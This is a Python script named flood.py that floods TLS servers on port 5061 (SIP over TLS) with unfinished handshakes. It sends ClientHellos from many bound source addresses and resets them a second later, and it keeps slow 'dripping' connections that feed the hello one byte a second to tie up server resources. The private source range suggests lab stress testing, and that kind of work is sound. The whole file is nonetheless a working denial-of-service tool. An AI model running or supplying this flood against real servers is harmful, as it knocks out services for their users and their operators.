"""Begins handshakes of TLS and finishes none, in a process of its own. Knows no SIP and no site.

usage: flood.py SECONDS HELLOS_A_SECOND DRIPPING SOURCES DOOR...

Sources are 10.66.0.1 and the next ones. A connection that drips sends a byte a second, and is opened
again when it was closed; the others send a ClientHello, and are reset a second later.
"""

import socket
import ssl
import struct
import sys
import time
from collections import deque
from contextlib import suppress

IP_BIND_ADDRESS_NO_PORT = 24
SECONDS, RATE, DRIPPING, SOURCES = map(int, sys.argv[1:5])
DOORS = sys.argv[5:]


def client_hello():
    goes, context = ssl.MemoryBIO(), ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    with suppress(ssl.SSLWantReadError):
        context.wrap_bio(ssl.MemoryBIO(), goes, server_hostname="example.com").do_handshake()
    return goes.read()


def connect(number):
    wire = socket.socket(type=socket.SOCK_STREAM | socket.SOCK_NONBLOCK)
    wire.setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack("ii", 1, 0))
    wire.setsockopt(socket.IPPROTO_IP, IP_BIND_ADDRESS_NO_PORT, 1)
    wire.bind((f"10.66.0.{1 + number % SOURCES}", 0))
    wire.connect_ex((DOORS[number % len(DOORS)], 5061))
    return wire


def main():
    hello, greeted, dripping = client_hello(), deque(), {}
    begun, tried, sent, drops = time.monotonic(), 0, 0, 0
    while (passed := time.monotonic() - begun) < SECONDS:
        for tried in range(tried + 1, min(int(passed * RATE), tried + 100) + 1):
            greeted.append(connect(tried))
            with suppress(OSError):
                sent += bool(greeted[-1].send(hello))
            if len(greeted) > RATE:
                greeted.popleft().close()
        for drops in range(drops + 1, min(int(passed * DRIPPING), drops + 250) + 1):
            wire, at = dripping.pop(drops % DRIPPING, None) or (connect(drops), 0)
            with suppress(OSError):
                dripping[drops % DRIPPING] = wire, at + wire.send(hello[at : at + 1])
        time.sleep(0.002)
    print(sent)


main()
